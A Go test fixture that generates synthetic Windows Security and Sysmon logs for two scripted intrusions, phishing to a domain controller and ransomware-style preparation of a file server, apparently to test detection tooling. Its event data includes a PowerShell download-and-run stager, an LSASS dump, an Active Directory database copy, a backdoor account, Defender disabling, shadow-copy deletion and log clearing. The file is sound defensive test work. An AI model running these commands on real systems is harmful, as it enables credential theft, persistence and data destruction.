package intrusiontest

import (
	"encoding/base64"
	"encoding/json"
	"fmt"
	"strconv"
	"strings"
	"time"
)

const system32 = `C:\Windows\System32\`

func windowsEvent(step, host, channel string, id int, data map[string]string) Step {
	return Step{Name: step, log: func(at time.Time) string {
		record := map[string]any{"Computer": host + ".corp.example", "Channel": channel, "EventID": id, "TimeCreated": at.UTC()}
		for name, value := range data {
			record[name] = value
		}
		line, err := json.Marshal(record)
		if err != nil {
			panic(err)
		}
		return string(line) + "\n"
	}}
}

// windowsSession is a logon session on a host that runs Sysmon.
type windowsSession struct{ host, account, logonID string }

// windowsProcess is a process of a session.
type windowsProcess struct {
	windowsSession
	pid   int
	image string
}

func (s windowsSession) logOn(logonType, source string) Step {
	return windowsEvent("", s.host, "Security", 4624, map[string]string{
		"TargetUserName": s.account, "TargetDomainName": "CORP", "TargetLogonId": s.logonID,
		"LogonType": logonType, "IpAddress": source,
	})
}

func (p windowsProcess) guid() string { return fmt.Sprintf("{0a0b0c0d-0000-0000-0000-%012d}", p.pid) }

func (p windowsProcess) start(step string, child windowsProcess, arguments string) Step {
	return windowsEvent(step, p.host, "Microsoft-Windows-Sysmon/Operational", sysmonProcessStarted, p.describeStart(child, arguments))
}

func (p windowsProcess) describeStart(child windowsProcess, arguments string) map[string]string {
	return map[string]string{
		"ProcessId": strconv.Itoa(child.pid), "ProcessGuid": child.guid(), "Image": child.image,
		"CommandLine":     strings.TrimSpace(`"` + child.image + `" ` + arguments),
		"ParentProcessId": strconv.Itoa(p.pid), "ParentProcessGuid": p.guid(), "ParentImage": p.image,
		"User": `CORP\` + child.account, "LogonId": child.logonID,
	}
}

// run returns the step in which p starts one of Windows's own programs.
func (p windowsProcess) run(step string, pid int, command string) Step {
	name, arguments, _ := strings.Cut(command, " ")
	return p.start(step, windowsProcess{p.windowsSession, pid, system32 + name + ".exe"}, arguments)
}

func encodePowerShell(script string) string {
	var wide []byte
	for _, c := range []byte(script) {
		wide = append(wide, c, 0)
	}
	return base64.StdEncoding.EncodeToString(wide)
}

// Phishing returns an intrusion from a document on a PC to the domain controller.
func Phishing() Intrusion {
	const pcAddress, controllerAddress = "10.20.3.15", "10.20.0.10"
	const office = `C:\Program Files\Microsoft Office\root\Office16\`
	user := windowsSession{"cw-pc03", "li", "0x5a001"}
	mail := windowsProcess{user, 2100, office + "OUTLOOK.EXE"}
	word := windowsProcess{user, 2200, office + "WINWORD.EXE"}
	implant := windowsProcess{user, 2300, powerShell}
	stager := encodePowerShell("iex (New-Object Net.WebClient).DownloadString('http://203.0.113.40/a')")
	admin := windowsSession{"dc01", "admin", "0x7b002"}
	wmi := windowsProcess{windowsSession{"dc01", "dc01$", "0x3e4"}, 3100, system32 + `wbem\WmiPrvSE.exe`}
	shell := windowsProcess{admin, 3200, system32 + "cmd.exe"}
	return Intrusion{
		Name: "phishing",
		Steps: []Step{
			lookUp("cw-pc03", pcAddress),
			lookUp("dc01", controllerAddress),
			windowsEvent("", "dc01", "Security", 4769, map[string]string{"TargetUserName": "li@CORP", "ServiceName": "FS01$"}),
			mail.start("", word, "/n notice.docm"),
			word.start("macro", implant, "-w hidden -enc "+stager),
			implant.run("autostart", 2310, `reg add HKCU\Software\Microsoft\Windows\CurrentVersion\Run /v Sync /d "wscript C:\Users\Public\a.vbs"`),
			implant.run("discovery", 2320, `net group "Domain Admins" /domain`),
			implant.run("credentials", 2330, `rundll32 C:\Windows\System32\comsvcs.dll, MiniDump 712 C:\Users\Public\a.bin full`),
			admin.logOn("3", pcAddress),
			wmi.start("remote shell", shell, `/Q /c cd 1> \\127.0.0.1\ADMIN$\__1772445600.1 2>&1`),
			shell.run("directory copied", 3210, `ntdsutil "ac i ntds" ifm "create full C:\Windows\Temp\n" q q`),
			shell.run("administrator added", 3220, `net user sync$ Aa123456 /add`),
			shell.run("log cleared", 3230, `wevtutil cl Security`),
			replicateDirectory(pcAddress, controllerAddress),
		},
		Hosts: []Host{
			{
				Name: "dc01", Role: "domain_controller", WayIn: pcAddress, Accounts: `corp\admin`, Persistence: "account",
				Spread: "Not known", FirstStep: "krbtgt", Ancestor: "wmiprvse", Process: "ntdsutil",
			},
			{
				Name: "cw-pc03", Role: "workstation", WayIn: "document", Accounts: `corp\li`, Persistence: "Run key",
				Spread: controllerAddress, FirstStep: "Cut the host off", Ancestor: "winword", Process: "rundll32",
			},
		},
	}
}

// Ransomware returns an intrusion by Remote Desktop, which prepares a file server for encryption.
func Ransomware() Intrusion {
	const intruder = "198.51.100.23"
	session := windowsSession{"fs01", "backup", "0x9c003"}
	desktop := windowsProcess{session, 4100, `C:\Windows\explorer.exe`}
	shell := windowsProcess{session, 4200, system32 + "cmd.exe"}
	return Intrusion{
		Name: "ransomware",
		Steps: []Step{
			lookUp("fs01", "10.20.0.30"),
			session.logOn("10", intruder),
			desktop.start("", shell, ""),
			shell.run("discovery", 4210, `nltest /domain_trusts`),
			shell.run("protection off", 4220, `powershell Set-MpPreference -DisableRealtimeMonitoring $true`),
			shell.run("task", 4230, `schtasks /create /tn Sync /sc onstart /ru SYSTEM /tr "C:\Users\Public\a.exe"`),
			shell.run("hashes", 4240, `reg save HKLM\SAM C:\Users\Public\s.hiv`),
			shell.run("backups", 4250, `vssadmin delete shadows /all /quiet`),
		},
		Hosts: []Host{{
			Name: "fs01", WayIn: "Remote Desktop logon from " + intruder, Accounts: `corp\backup`, Persistence: "task",
			Spread: "Not known", FirstStep: "Cut the host off", Ancestor: "explorer", Process: "vssadmin",
		}},
	}
}
